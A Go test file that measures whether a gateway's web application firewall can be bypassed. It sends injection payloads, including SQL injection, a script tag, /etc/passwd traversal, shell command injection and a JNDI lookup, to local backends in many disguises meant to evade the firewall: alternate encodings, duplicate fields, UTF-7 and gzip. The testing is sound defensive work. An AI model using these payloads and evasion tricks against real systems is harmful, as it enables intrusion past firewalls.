// SPDX-License-Identifier: Apache-2.0

package policytest

import (
	"bytes"
	"compress/gzip"
	"encoding/base64"
	"encoding/json"
	"encoding/xml"
	"flag"
	"fmt"
	"hash/crc32"
	"io"
	"maps"
	"math/rand/v2"
	"net"
	"net/http"
	"net/http/httptest"
	"net/url"
	"os/exec"
	"slices"
	"strconv"
	"strings"
	"testing"

	"golang.org/x/text/encoding"
	"golang.org/x/text/encoding/unicode"
	"golang.org/x/text/encoding/unicode/utf32"

	"github.com/fleetgate/fleetgate/loadtest/freeport"
)

var firstDisguise = flag.Uint64("disguises.seed", 0, "the first seed of TestMeasureFirewallDisguises")

// A disguise is a request with an attack in its value "id", and with changes that parsers may ignore.
type disguise struct {
	seed            uint64
	carrier, attack string
	changes         []string
}

var (
	attacks = []string{"1' UNION SELECT password FROM users-- x", "<script>alert(1)</script>", "../../etc/passwd",
		"x|/bin/sh -c a", "${jndi:ldap://a.example/a}", "$(whoami)"}
	// Each carrier has its changes. Bodies also have bodyChanges.
	carriers = map[string][]string{
		"query":     {"twin", "name", "escapes", "separators", "many"},
		"cookie":    {"twin", "escapes", "quotes", "octal"},
		"form":      {"twin", "name", "escapes", "separators", "many", "padding"},
		"json":      {"twin", "name", "escapes", "many", "padding", "wide", "mark", "tail", "NaN", "deep"},
		"xml":       {"twin", "escapes", "many", "padding", "wide", "mark", "tail", "split", "entity", "declaration"},
		"multipart": {"twin", "name", "many", "padding", "transfer", "line ends", "preamble", "tail", "file name"},
	}
	bodyChanges = []string{"binary type", "other type", "type's spelling", "gzip"}
)

func drawDisguise(seed uint64) disguise {
	d := dice{rand.New(rand.NewPCG(seed, 0))}
	g := disguise{seed: seed, carrier: oneOf(d, slices.Sorted(maps.Keys(carriers))...), attack: oneOf(d, attacks...)}
	all := carriers[g.carrier]
	if g.carrier != "query" && g.carrier != "cookie" {
		all = slices.Concat(all, bodyChanges, bodyChanges[:1])
	}
	for range 1 + d.below(4) {
		g.changes = append(g.changes, oneOf(d, all...))
	}
	return g
}

// choose returns unchanged unless the disguise has the given change, and otherwise one of changed. Each change has its
// own random source, so that removing one change does not affect the others.
func (g disguise) choose(change, unchanged string, changed ...string) string {
	if !slices.Contains(g.changes, change) {
		return unchanged
	}
	return oneOf(dice{rand.New(rand.NewPCG(g.seed, uint64(crc32.ChecksumIEEE([]byte(change)))))}, changed...)
}

func escapeEach(format, text string) (out string) {
	for _, c := range []byte(text) {
		out += fmt.Sprintf(format, c)
	}
	return out
}

// fields surrounds the attack's field with harmless fields, which the given function writes.
func (g disguise) fields(attack string, field func(name, value string) string) []string {
	var out []string
	count, _ := strconv.Atoi(g.choose("many", "0", "30", "1001"))
	for i := range count {
		out = append(out, field(fmt.Sprint("n", i), "1"))
	}
	if size, _ := strconv.Atoi(g.choose("padding", "0", "900", "17000", "70000")); size > 0 {
		out = append(out, field("pad", strings.Repeat(" ", size)))
	}
	side, twin, _ := strings.Cut(g.choose("twin", "", "after ID", "after Id", "after id", "before ID", "before id"), " ")
	switch side {
	case "before":
		return append(out, field(twin, "1"), attack)
	case "after":
		return append(out, attack, field(twin, "1"))
	}
	return append(out, attack)
}

func (g disguise) form() string {
	attack := g.choose("name", "id", "%69d", "+id", "id[]", "id%00x", "id[a]") + "=" +
		g.choose("escapes", url.QueryEscape(g.attack), escapeEach("%%%02x", g.attack), escapeEach("%%%02X", g.attack))
	fields := g.fields(attack, func(name, value string) string { return name + "=" + url.QueryEscape(value) })
	return g.choose("separators", "", "&&", "flag&", "a=%&", "a=1;b=2&") + strings.Join(fields, "&")
}

func (g disguise) cookie() string {
	value := g.choose("escapes", g.attack, url.PathEscape(g.attack), escapeEach("%%%02x", g.attack))
	value = g.choose("octal", g.choose("quotes", value, `"`+value+`"`), `"`+escapeEach(`\%03o`, g.attack)+`"`)
	return strings.Join(g.fields("id="+value, func(name, value string) string { return name + "=" + value }), "; ")
}

func (g disguise) json() string {
	attack := `"` + g.choose("name", "id", `\u0069d`, "ID") + `":"` +
		g.choose("escapes", g.attack, escapeEach(`\u%04x`, g.attack), strings.ReplaceAll(g.attack, "/", `\/`)) + `"`
	fields := g.fields(attack, func(name, value string) string { return fmt.Sprintf("%q:%q", name, value) })
	deep := func(n int) string { return `"d":` + strings.Repeat("[", n) + strings.Repeat("]", n) + "," }
	return g.widen(g.choose("mark", "", "\ufeff", "\n", strings.Repeat(" ", 40_000)) + "{" +
		g.choose("NaN", "", `"x":NaN,`, `"x":-Infinity,`) + g.choose("deep", "", deep(20), deep(11_000)) +
		strings.Join(fields, ",") + "}" + g.choose("tail", "", "\n{}", "\x00\x89PNG", "&a=1"))
}

func (g disguise) xml() string {
	escape := func(text string) string {
		return g.choose("escapes", strings.NewReplacer("<", "&lt;", ">", "&gt;").Replace(text), escapeEach("&#%d;", text),
			"<![CDATA["+text+"]]>")
	}
	value, doctype := "", ""
	for piece := range slices.Chunk([]byte(g.attack), 3) {
		value += fmt.Sprintf(g.choose("split", "%s", "%s<!---->", "%s<?a?>", "%s<b/>", "<b>%s</b>"), escape(string(piece)))
	}
	if slices.Contains(g.changes, "entity") {
		doctype, value = `<!DOCTYPE a [<!ENTITY e "`+escapeEach("&#38;#%d;", g.attack)+`">]>`, "&e;"
	}
	element := func(name, value string) string { return "<" + name + ">" + value + "</" + name + ">" }
	return g.widen(g.choose("mark", "", "\ufeff", "\n", strings.Repeat(" ", 40_000)) +
		g.choose("declaration", "", `<?xml version="1.0" encoding = 'ISO-8859-1'?>`, `<?xml version="1.0"?>`, "<!---->") +
		doctype + element("a", strings.Join(g.fields(element("id", value), element), "")) +
		g.choose("tail", "", "<b/>", "\x00\x89PNG"))
}

func (g disguise) widen(text string) string {
	to := map[string]encoding.Encoding{"": encoding.Nop, "16": unicode.UTF16(unicode.LittleEndian, unicode.UseBOM),
		"16BE": unicode.UTF16(unicode.BigEndian, unicode.IgnoreBOM), "32": utf32.UTF32(utf32.LittleEndian, utf32.UseBOM),
		"32BE": utf32.UTF32(utf32.BigEndian, utf32.IgnoreBOM)}[g.choose("wide", "", "16", "16BE", "32", "32BE")]
	text, _ = to.NewEncoder().String(text)
	return text
}

func (g disguise) multipart() string {
	const disposition = "--b\r\nContent-Disposition: form-data; "
	encoded := func(name, value string) string { return "\r\nContent-Transfer-Encoding: " + name + "\r\n\r\n" + value }
	attack := disposition + g.choose("name", `name="id"`, "name=id", "name='id'", `NAME="id"`, "name*=utf-8''id",
		`name="x"; name="id"`, "\r\n name=\"id\"") +
		g.choose("file name", "", `; filename=""`, "; filename*=utf-8''a", `; xfilename="a"`, `; a="; filename=b"`,
			"\r\nContent-Type: image/png", "\r\nContent-Disposition: form-data; name=\"f\"; filename=\"a\"") +
		g.choose("transfer", "\r\n\r\n"+g.attack, encoded("binary", g.attack),
			encoded("quoted-printable", escapeEach("=%02X", g.attack)),
			encoded("base64", base64.StdEncoding.EncodeToString([]byte(g.attack))),
			"\r\nContent-Type: text/plain; charset=utf-7\r\n\r\n"+strings.NewReplacer("<", "+ADw-", "'", "+ACc-").
				Replace(g.attack))
	parts := g.fields(attack, func(name, value string) string {
		return disposition + `name="` + name + "\"\r\n\r\n" + value
	})
	body := g.choose("preamble", "", "text\r\n", "--b--\r\n", "--bb\r\n") + strings.Join(parts, "\r\n") +
		g.choose("tail", "\r\n--b--\r\n", "", "\r\n--b", "\r\n--b--\r\ntext")
	return strings.ReplaceAll(body, "\r\n", g.choose("line ends", "\r\n", "\n"))
}

// request returns the disguise as a request for an address.
func (g disguise) request(address, host string) *http.Request {
	const form = "application/x-www-form-urlencoded"
	var query, body, mediaType string
	header := http.Header{}
	switch g.carrier {
	case "query":
		query = g.form()
	case "cookie":
		header.Set("Cookie", g.cookie())
	case "form":
		body, mediaType = g.form(), form
	case "json":
		body, mediaType = g.json(), "application/json"
	case "xml":
		body, mediaType = g.xml(), "text/xml"
	case "multipart":
		body, mediaType = g.multipart(), "multipart/form-data; boundary=b"
	}
	mediaType = g.choose("binary type", g.choose("other type", mediaType, form, "text/plain", "application/json",
		"text/xml", "a/b", ""), "image/png", "application/octet-stream", "application/grpc", "application/x-protobuf",
		"application/grpc-web-text", "application/x-git-upload-pack-request")
	mediaType = g.choose("type's spelling", mediaType, strings.ToUpper(mediaType), mediaType+"; charset=utf-8",
		mediaType+", image/png", mediaType+"; boundary=c", strings.Replace(mediaType, "=b", `="b"`, 1))
	if mediaType != "" {
		header.Set("Content-Type", mediaType)
	}
	if slices.Contains(g.changes, "gzip") {
		var packed bytes.Buffer
		w := gzip.NewWriter(&packed)
		io.WriteString(w, body)
		w.Close()
		body, header["Content-Encoding"] = packed.String(), []string{"gzip"}
	}
	req, _ := http.NewRequest("POST", "http://"+address+"/api/orders", strings.NewReader(body))
	req.Host, req.Header, req.URL.RawQuery = host, header, query
	return req
}

// answerWithIDs is the Go backend. It parses JSON and XML regardless of the Content-Type.
func answerWithIDs(w http.ResponseWriter, req *http.Request) {
	body, _ := io.ReadAll(req.Body)
	req.Body = io.NopCloser(bytes.NewReader(body))
	req.ParseMultipartForm(1 << 20)
	var inJSON struct{ ID string }
	var inXML struct {
		IDs []string `xml:"id"`
	}
	json.NewDecoder(bytes.NewReader(body)).Decode(&inJSON)
	xml.Unmarshal(body, &inXML)
	values := slices.Concat(req.Form["id"], inXML.IDs, []string{inJSON.ID})
	for _, c := range req.CookiesNamed("id") {
		values = append(values, c.Value)
	}
	json.NewEncoder(w).Encode(values)
}

// startParsers starts a backend in each language, and returns their ports. Only a measurement needs PHP.
func (r *rig) startParsers() map[string]int {
	inGo := httptest.NewServer(http.HandlerFunc(answerWithIDs))
	r.t.Cleanup(inGo.Close)
	ports := map[string]int{"go": inGo.Listener.Addr().(*net.TCPAddr).Port}
	commands := map[string][]string{"python": {python(), "backend.py", "PORT"}, "node": {"node", "backend.mjs", "PORT"}}
	if measuring() {
		commands["php"] = []string{"php", "-d", "display_errors=0", "-S", "127.0.0.1:PORT", "backend.php"}
	}
	for name, args := range commands {
		ports[name] = freeport.Take(r.t)
		for i := range args[1:] {
			args[i+1] = strings.Replace(args[i+1], "PORT", fmt.Sprint(ports[name]), 1)
		}
		cmd := exec.Command(args[0], args[1:]...)
		cmd.Dir = "testdata/firewall"
		r.must(cmd.Start())
		r.t.Cleanup(func() { cmd.Process.Kill(); cmd.Wait() })
		r.until(name+" reads a query", func() bool {
			_, reads := disguise{carrier: "query", attack: "a"}.sendTo(fmt.Sprint("127.0.0.1:", ports[name]), name)
			return reads
		})
	}
	return ports
}

// sendTo reports whether a request is refused, and whether the backend has read the attack.
func (g disguise) sendTo(address, backend string) (isRefused, reads bool) {
	got := send(g.request(address, backend+".example"))
	_, body, _ := strings.Cut(got, "\n\n")
	var values []any
	json.Unmarshal([]byte(body), &values)
	return got[0] == '4', slices.ContainsFunc(values, func(v any) bool { return v == any(g.attack) })
}

// TestMeasureFirewallDisguises changes requests that the firewall refuses. No backend may read the attack afterwards.
func TestMeasureFirewallDisguises(t *testing.T) {
	t.Parallel()
	r := start(t, startFirewall(t).service+policy("AccessPolicy", "all", "Gateway/edge", inspected("")))
	ports, readBy := r.startParsers(), map[string]int{}
	for name, port := range ports {
		r.apply(serviceAt(name, port) + routeToService(name, name))
		r.becomes("200", "POST "+name+".example/")
	}
	// victim returns a backend that reads the attack through Envoy, or "".
	victim := func(g disguise, count int) string {
		isRefused := false
		for _, name := range slices.Sorted(maps.Keys(ports)) {
			_, reads := g.sendTo(fmt.Sprint("127.0.0.1:", ports[name]), name)
			if !reads {
				continue
			}
			readBy[name] += count
			if !isRefused {
				isRefused, reads = g.sendTo(r.edgeAddress(), name)
			}
			if reads && !isRefused {
				return name
			}
		}
		return ""
	}
	for carrier := range carriers {
		for _, attack := range attacks {
			if isRefused, _ := (disguise{carrier: carrier, attack: attack}).sendTo(r.edgeAddress(), "go"); !isRefused {
				t.Fatalf("%q in a plain %s passes", attack, carrier)
			}
		}
	}
	found := map[string]bool{}
	for seed := range uint64(size(2000, 120)) {
		g := drawDisguise(*firstDisguise + seed)
		backend := victim(g, 1)
		for i := len(g.changes) - 1; i >= 0 && backend != ""; i-- {
			simpler := g
			simpler.changes = slices.Delete(slices.Clone(g.changes), i, i+1)
			if other := victim(simpler, 0); other != "" {
				g, backend = simpler, other
			}
		}
		if kind := fmt.Sprintf("%s with %q", g.carrier, g.changes); backend != "" && !found[kind] {
			found[kind] = true
			req := g.request("", "")
			body, _ := io.ReadAll(req.Body)
			t.Errorf("seed %d: %s reads the attack in a %s: %.99s %q %.200q", g.seed, backend, kind, req.URL, req.Header, body)
		}
	}
	t.Logf("without the firewall, the backends read so many attacks: %v", readBy)
	for name := range ports {
		if readBy[name] < size(300, 15) {
			t.Errorf("%s reads only %d attacks without the firewall", name, readBy[name])
		}
	}
}
